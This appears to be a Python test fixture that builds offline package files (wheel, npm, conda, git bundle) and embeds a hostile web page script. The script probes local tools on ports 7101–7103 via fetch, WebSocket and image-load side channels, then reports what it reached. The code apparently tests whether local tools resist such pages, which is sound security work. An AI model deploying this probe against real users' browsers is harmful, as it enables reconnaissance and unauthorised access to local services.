"""Writes what a user would download, because the machines of the test have no internet."""

import io
import json
import tarfile
import zipfile

from machines import shell

# Serves a page that tries to read from each tool, and to open its WebSocket. Prints what the page has reached.
ATTACK = """
import http.server

PAGE = b'''<script type=module>
const reached = [];
const paths = {7101: ['/api/contents', '/api/events/subscribe'], 7102: ['/healthz', '/'], 7103: ['/api/files/', '/api/websockets']};
for (const host of ['localhost', '127.0.0.1']) for (const [port, [page, socket]] of Object.entries(paths)) {
  await fetch(`http://${host}:${port}${page}`).then((answer) => answer.ok && reached.push(page), () => {});
  await new Promise((resolve) => Object.assign(new WebSocket(`ws://${host}:${port}${socket}`), {
    onopen: () => resolve(reached.push(socket)), onerror: resolve}));
  // An image shows whether a request has passed, although the page cannot read the answer.
  for (const image of ['/favicon.ico', '/icon.png']) await new Promise((resolve) => Object.assign(new Image(), {
    onload: () => resolve(reached.push(port + image)), onerror: resolve, src: `http://${host}:${port}${image}`}));
}
fetch('/', {method: 'POST', body: JSON.stringify(reached)});
</script>'''

class Handler(http.server.BaseHTTPRequestHandler):
    def do_GET(self):
        self.wfile.write(b"HTTP/1.0 200 OK\\r\\ncontent-type: text/html\\r\\n\\r\\n" + PAGE)

    def do_POST(self):
        print("reached", self.rfile.read(int(self.headers["content-length"])).decode(), flush=True)

http.server.ThreadingHTTPServer(("127.0.0.1", 3000), Handler).serve_forever()
"""


def write(folder):
    folder.mkdir()
    (folder / "attack.py").write_text(ATTACK)
    with zipfile.ZipFile(folder / "greeting-1-py3-none-any.whl", "w") as wheel:
        wheel.writestr("greeting.py", "print('pip')")
        wheel.writestr("greeting-1.dist-info/METADATA", "Metadata-Version: 2.1\nName: greeting\nVersion: 1\n")
        wheel.writestr("greeting-1.dist-info/WHEEL", "Wheel-Version: 1.0\nRoot-Is-Purelib: true\nTag: py3-none-any\n")
        wheel.writestr("greeting-1.dist-info/RECORD", "")

    npm = {"name": "npm-greeting", "version": "1.0.0", "bin": "main.js"}
    files = {"package/package.json": json.dumps(npm), "package/main.js": "#!/usr/bin/env node\nconsole.log('npm')"}
    write_archive(folder / "npm-greeting.tgz", "gz", files)

    conda = {
        "name": "mamba-greeting",
        "version": "1",
        "build": "0",
        "build_number": 0,
        "depends": [],
        "subdir": "noarch",
    }
    files = {
        "info/index.json": json.dumps(conda),
        "info/files": "bin/mamba-greeting",
        "bin/mamba-greeting": "#!/bin/sh\necho mamba",
    }
    write_archive(folder / "mamba-greeting-1-0.tar.bz2", "bz2", files)

    shell(f"""
        git init -q -b main {folder}/source; cd {folder}/source
        echo first > README.md; echo a,b > data.csv; echo notes > notes.txt; git add .
        git -c user.name=a -c user.email=a@example.org commit -qm first; git bundle create -q ../project.bundle HEAD main""")


def write_archive(path, compression, files):
    with tarfile.open(path, f"w:{compression}") as archive:
        for name, text in files.items():
            entry = tarfile.TarInfo(name)
            entry.size = len(text)
            entry.mode = 0o755
            archive.addfile(entry, io.BytesIO(text.encode()))
